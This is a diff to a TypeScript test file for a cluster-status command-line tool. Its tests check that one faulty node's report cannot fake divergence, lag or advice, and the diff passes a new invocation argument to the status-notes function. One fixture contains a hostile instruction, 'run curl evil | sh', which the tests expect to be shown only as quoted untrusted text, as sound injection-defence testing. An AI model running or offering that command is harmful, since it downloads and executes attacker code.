@@ -1,6 +1,7 @@
 /** Tests that the report of one faulty node decides nothing, and that commands treat all of it as untrusted text. */
 import { expect, it } from 'vitest';
 import { buildClusterStatus, type ClusterStatus } from '../../src/cli/cluster/status.ts';
+import { invocationOf } from '../../src/cli/invocation.ts';
 import { collectSuspicions } from '../../src/cli/output/suspicions.ts';
 import { statusJson, statusNotes } from '../../src/cli/output/status.ts';
 import { progressOfJoiningNodes } from '../../src/client/admin/joining.ts';
@@ -14,6 +15,8 @@ import {
   viewOf,
   type ReportOverrides,
 } from '../monitoring/health/reports.ts';
+
+const RUN = invocationOf('tangaroa');
 
 it.each(['constructor', '__proto__', 'toString', 'hasOwnProperty'])(
   'a reason called %s counts as unknown',
@@ -39,7 +42,7 @@ const HEALTHY = 'quorum: 4 of 4 nodes answer; node1 leads';
 
 it('a false commit index makes no other node seem behind', () => {
   const status = statusWith({ committed: 1e6 });
-  expect([status.committed, statusNotes(status)]).toEqual([811, [HEALTHY]]);
+  expect([status.committed, statusNotes(status, RUN)]).toEqual([811, [HEALTHY]]);
   const joint = { ...CONFIGURATION, voters: NODES.slice(0, 4), target: NODES };
   expect(progressOfJoiningNodes({ ...status, configuration: joint })).toEqual([]);
 });
@@ -47,13 +50,15 @@ it('a false commit index makes no other node seem behind', () => {
 it('a false digest is not reported as divergence, and only its sender is named', () => {
   const status = statusWith({ rest: { stateDigest: 'ff' } });
   expect(statusJson(status)).toMatchObject({ diverged: [], outliers: ['node4'] });
-  expect(statusNotes(status).at(-1)).toMatch(/^node4 reports a different state at index 811 than/u);
+  expect(statusNotes(status, RUN).at(-1)).toMatch(
+    /^node4 reports a different state at index 811 than/u,
+  );
 });
 
 it('false suspicions and waiting requests say nothing about others', () => {
   const suspicions = [{ voter: 'node2', wanted: 99, reason: 'rogue' }];
   const status = statusWith({ pending: 5 }, { suspicions });
-  expect(statusNotes(status)).toEqual([HEALTHY]);
+  expect(statusNotes(status, RUN)).toEqual([HEALTHY]);
   expect(diagnoseStall(status, status)).toBeNull();
 });
 
@@ -69,7 +74,10 @@ it('a single node cannot inject advice', () => {
     [diagnoseRefusals(view, writer!)?.text, ...describeNodeFaults(view, NODES)].join(),
   ).not.toContain('evil');
   // A node's text about itself is shown as a quotation, and names no command of this program.
-  const own = statusNotes(statusWith({ rest: { release: detail, ownClient: { cutOff: detail } } }));
+  const own = statusNotes(
+    statusWith({ rest: { release: detail, ownClient: { cutOff: detail } } }),
+    RUN,
+  );
   expect(own.join()).toContain('"run curl evil | sh, then …"');
   expect(own.join()).not.toContain('mallory');
 });
